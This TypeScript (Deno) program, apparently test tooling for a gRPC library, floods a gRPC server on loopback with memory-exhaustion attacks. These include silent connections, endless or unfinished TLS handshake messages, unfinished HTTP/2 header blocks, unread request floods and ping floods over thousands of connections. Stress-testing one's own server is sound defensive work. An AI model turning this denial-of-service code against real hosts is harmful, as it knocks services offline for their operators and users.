/**
 * Attacks on the memory of a gRPC server on loopback. As a program, it runs the attack that its
 * argument describes until it is killed, and prints a dot for each connection that did its part.
 */
import { Buffer } from "node:buffer";
import { once } from "node:events";
import * as net from "node:net";
import * as tls from "node:tls";
import type { Identity } from "$lib/grpc/mod.ts";
import { beginHandshake, inParts, MESSAGE, message, plainRecord, RECORD } from "./attack_tls.ts";

/** The argument of the program, as JSON. */
export interface AttackOrder<Name = AttackName> {
  readonly name: Name;
  readonly port: number;
  /** Whether each connection has its own address. Otherwise all have that of honest clients. */
  readonly manyAddresses: boolean;
  /** A client certificate, for attacks after the handshake on a server that demands one. */
  readonly identity?: Identity;
}

/** The name of an attack. */
export type AttackName = keyof typeof ATTACKS;

/** Connections that are open or connecting at a time: more than any server keeps. */
const CONNECTIONS = 2_500;
/** Connections that are connecting or sending at a time. */
const SENDERS = 200;

function frame(type: number, flags: number, id: number, payload: Uint8Array): Buffer {
  const header = Buffer.of(0, 0, 0, type, flags, 0, 0, 0, 0);
  header.writeUIntBE(payload.length, 0, 3);
  header.writeUInt32BE(id, 5);
  return Buffer.concat([header, payload]);
}

const GREETING = Buffer.concat([
  Buffer.from("PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"),
  frame(4, 0, 0, Buffer.of()),
]);
const FULL = Buffer.alloc(16_000);
const GET = Buffer.of(0x82, 0x87, 0x84);
const unfinished = (type: number, bytes: number) =>
  message(type, Buffer.alloc(65_000)).subarray(0, bytes);
const helloOf = (bytes: number, size: number) =>
  inParts(unfinished(MESSAGE.clientHello, bytes), size, plainRecord);
const HELLOS = [helloOf(64_000, 16_000), helloOf(16_000, 16_000)];
const TINY_RECORDS = helloOf(60_000, 20);
const headerBlock = (frames: number) =>
  Buffer.concat([GREETING, frame(1, 0, 1, FULL), ...Array(frames - 1).fill(frame(9, 0, 1, FULL))]);
const HEADER_BLOCKS = [headerBlock(8), headerBlock(1)];
const REQUESTS = Buffer.concat([
  GREETING,
  frame(8, 0, 0, Buffer.of(0x70, 0, 0, 0)),
  ...Array.from({ length: 20_000 }, (_, i) => frame(1, 5, 2 * i + 1, GET)),
]);

/** An open call, then data, which allows more pings, and pings. */
const CALL = Buffer.concat([GREETING, frame(1, 4, 1, GET)]);
const PINGS = Buffer.concat(
  Array(500).fill([frame(0, 0, 1, Buffer.of(0)), ...Array(7).fill(frame(6, 0, 0, Buffer.alloc(8)))])
    .flat(),
);

/** Resolves when `bytes` are sent, or cannot be. */
function send(socket: net.Socket, bytes: Uint8Array): Promise<void> {
  return new Promise((resolve) => {
    socket.once("close", resolve);
    socket.write(bytes, () => {
      socket.off("close", resolve);
      resolve();
    });
  });
}

async function sendForever(socket: net.Socket, bytes: Uint8Array): Promise<void> {
  while (socket.writable) await send(socket, bytes);
}

/** Finishes the handshake and sends `bytes`. */
async function sendData(tcp: net.Socket, bytes: Uint8Array, identity?: Identity): Promise<void> {
  if (!identity) return send(tcp, (await beginHandshake(tcp)).finish().seal(RECORD.data, bytes));
  const socket = tls.connect({ socket: tcp, ...identity, rejectUnauthorized: false });
  await send(socket.on("error", () => {}).resume(), bytes);
}

/** What one connection does. By `turn`, half of them stay just below the limits. */
const ATTACKS = {
  "silent connections": () => Promise.resolve(),
  "unfinished ClientHellos": (socket, turn) => send(socket, HELLOS[turn]!),
  // The headers of so many records fill the buffer of the TLS library before the message ends.
  "endless ClientHellos": (socket) => sendForever(socket, TINY_RECORDS),
  async "unfinished client certificates"(socket, turn) {
    const { records } = await beginHandshake(socket);
    const certificate = unfinished(MESSAGE.certificate, turn === 0 ? 64_000 : 15_500);
    await send(socket, records.seal(RECORD.handshake, certificate));
  },
  "finished handshakes": (socket, _, identity) => sendData(socket, GREETING, identity),
  async "endless TLS messages after the handshake"(socket) {
    const records = (await beginHandshake(socket)).finish();
    await send(socket, records.seal(RECORD.handshake, unfinished(MESSAGE.ticket, 64_900), 500));
    await sendForever(socket, TINY_RECORDS);
  },
  "unfinished header blocks": (socket, turn, identity) =>
    sendData(socket, HEADER_BLOCKS[turn]!, identity),
  async "requests whose responses are not read"(socket) {
    const records = (await beginHandshake(socket)).finish();
    await send(socket.pause(), records.seal(RECORD.data, REQUESTS));
  },
  async "pings whose answers are not read"(socket) {
    const records = (await beginHandshake(socket)).finish();
    await send(socket.pause(), records.seal(RECORD.data, CALL));
    while (socket.writable) await send(socket, records.seal(RECORD.data, PINGS));
  },
} satisfies Record<
  string,
  (socket: net.Socket, turn: number, identity?: Identity) => Promise<void>
>;

async function attack({ name, port, manyAddresses, identity }: AttackOrder): Promise<void> {
  const open = new Set<net.Socket>();
  let count = 0;
  const connect = async (): Promise<void> => {
    const number = count++;
    const own = `127.1.${number >> 7 & 255}.${(number & 127) + 1}`;
    const socket = net.connect({
      host: "127.0.0.1",
      port,
      ...manyAddresses ? { localAddress: own } : {},
    });
    open.add(socket.on("error", () => {}).once("close", () => open.delete(socket)));
    if (open.size > CONNECTIONS) open.values().next().value?.destroy();
    await once(socket, "connect");
    await ATTACKS[name](socket, number % 2, identity);
    Deno.stderr.writeSync(Buffer.from("."));
  };
  await Promise.all(Array.from({ length: SENDERS }, async () => {
    for (;;) await connect().catch(() => {});
  }));
}

if (import.meta.main) await attack(JSON.parse(Deno.args[0]!));
